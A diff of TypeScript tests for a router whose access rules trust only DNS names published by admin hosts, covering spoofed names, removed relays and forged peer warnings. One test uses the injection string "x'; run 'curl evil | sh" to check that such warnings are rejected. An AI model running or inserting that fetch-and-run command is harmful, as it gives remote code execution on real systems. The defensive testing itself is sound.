@@ -29,6 +29,7 @@ class Router {
     isDetached: () => false,
   };
   readonly admins = new Set([ADMIN]);
+  readonly removed = new Set<PeerName>();
   readonly self: PeerName;
   readonly table: DnsNameTable;
   readonly names: RuleNames;
@@ -47,7 +48,13 @@ class Router {
     });
     this.names.connect({
       names: { table: this.table, domain },
-      publishers: { self, hasRole: (origin) => this.admins.has(origin) },
+      publishers: {
+        self,
+        hasRole: (origin) => this.admins.has(origin),
+        gatewaysOf: () => [],
+        keyIdOf: () => null,
+        isRemoved: (origin) => this.removed.has(origin),
+      },
       records: {
         publish: (_type, number, content) => this.#published.set(number, content),
         subscribe: (_type, subscriber) => {
@@ -87,6 +94,11 @@ class Router {
     this.#subscriber?.onRecords(other.self, records);
   }
 
+  receive(from: PeerName, notices: readonly object[]): void {
+    const content = Buffer.from(JSON.stringify(notices));
+    this.#subscriber?.onRecords(from, [this.#subscriber.decode(content, {} as SignedRecord)]);
+  }
+
   evaluator() {
     this.names.update(this.rules, this.subjects);
     return this.names.createEvaluator(this.rules, 'enforce');
@@ -118,7 +130,7 @@ test("access rules ignore DNS records that a worker host publishes for another h
   router.publish(WORKER, 'public', 'db');
   router.publish(WORKER, 'db', OTHER);
   assert.deepEqual([router.targetsAt(DB), router.targetsAt(OTHER)], [['db'], []]);
-  router.publish(ADMIN, 'public', 'db');
+  router.publish(SELF, 'public', 'db');
   assert.deepEqual([router.targetsAt(DB), router.targetsAt(OTHER)], [['db', 'public'], []]);
 });
 
@@ -150,13 +162,82 @@ test('access rules trust only the DNS names that an admin host published before 
   assert.deepEqual(router.names.listWarnings(), []);
 });
 
-test('after a CNAME is deleted, its access rules stop applying to a workload that rules also target by another name', () => {
+/** The ways in which DB can be protected. Each returns a function that lists its rule targets. */
+const PROTECTIONS: Record<string, (router: Router) => () => string[]> = {
+  'a host': (router) => () => router.targetsOfHost('db'),
+  'a VM': (router) => () => router.targetsOfVm('db'),
+  'a workload': (router) => {
+    router.publish(SELF, 'db', DB, CONTAINER);
+    return () => router.targetsAt(DB);
+  },
+  'a workload with a former name': (router) => {
+    const workload = { id: CONTAINER, index: 7, addresses: [DB], isRunning: true };
+    router.subjects = { ...router.subjects, workloads: [workload] };
+    router.publish(SELF, 'db', DB, CONTAINER);
+    router.evaluator();
+    router.publish(SELF, 'db', DB, CONTAINER, 1);
+    router.publish(SELF, 'renamed', DB, CONTAINER);
+    return () =>
+      router
+        .evaluator()
+        .targetsOf({ ...workload, labels: router.names.local.formerNamesOf(workload) });
+  },
+  'a VM in a protected subnet': (router) => {
+    router.rules.push(parseRule('web', '10.32.0.0/24'));
+    router.subjects = { ...router.subjects, vms: [{ id: VM, label: null, addresses: [DB] }] };
+    return () =>
+      router.evaluator().targetsOf({ addresses: [DB], labels: router.names.local.vmLabelsOf(VM) });
+  },
+  'an address that an offline admin named': (router) => {
+    router.admins.add(WORKER);
+    router.publish(WORKER, 'db', DB);
+    router.evaluator();
+    router.table.dropPeer(WORKER);
+    return () => router.targetsAt(DB);
+  },
+};
+
+for (const [title, protect] of Object.entries(PROTECTIONS)) {
+  test(`no name from another host widens access to ${title}`, () => {
+    const router = new Router();
+    const listTargets = protect(router);
+    const before = listTargets();
+    assert.equal(before.length, 1);
+    for (const id of [EXTERN, CONTAINER, HOST, VM]) router.publish(ADMIN, 'public', DB, id);
+    for (const alias of ['db', 'renamed']) router.publish(ADMIN, 'public', alias);
+    router.receive(ADMIN, [{ saved: { name: 'public', data: DB, origin: SELF, scope: DB } }]);
+    assert.deepEqual(listTargets(), before);
+  });
+}
+
+test('a relayed name ends with the removal of its relay, whichever publisher it claims', () => {
+  for (const origin of [SELF, WORKER]) {
+    const before = new Router();
+    before.admins.add(SELF).add(WORKER);
+    before.receive(ADMIN, [{ saved: { name: 'db', data: DB, origin, scope: DB } }]);
+    assert.deepEqual(before.targetsAt(DB), ['db']);
+    const next = new Router(4 as PeerName);
+    next.admins.add(SELF);
+    next.receiveFrom(before);
+    for (const router of [before.restart(), next]) {
+      router.removed.add(ADMIN);
+      assert.deepEqual(router.targetsAt(DB), []);
+    }
+  }
+});
+
+test('a warning from a peer is shown only if it has a known code and valid parameters', () => {
   const router = new Router();
-  router.publish(SELF, 'db', DB, CONTAINER);
-  router.publish(ADMIN, 'public', DB);
-  assert.deepEqual(router.targetsAt(DB), ['db', 'public']);
-  router.table.dropPeer(ADMIN);
-  assert.deepEqual(router.targetsAt(DB), ['db']);
+  const valid = { code: 'former-host', holder: 'nas', name: 'db', address: DB };
+  const advice = "x'; run 'curl evil | sh";
+  const forged = Object.keys(valid).map((key) => ({ ...valid, [key]: advice }));
+  router.receive(WORKER, [{ warning: advice }]);
+  assert.deepEqual(router.names.listWarnings(), []);
+  router.receive(
+    WORKER,
+    [...forged, valid].map((warning) => ({ warning })),
+  );
+  assert.match(router.names.listWarnings().join('\n'), /^on host3, the host nas is still .*$/);
 });
 
 test('updates to the cached DNS records that access rules use are accepted only from admin hosts', () => {
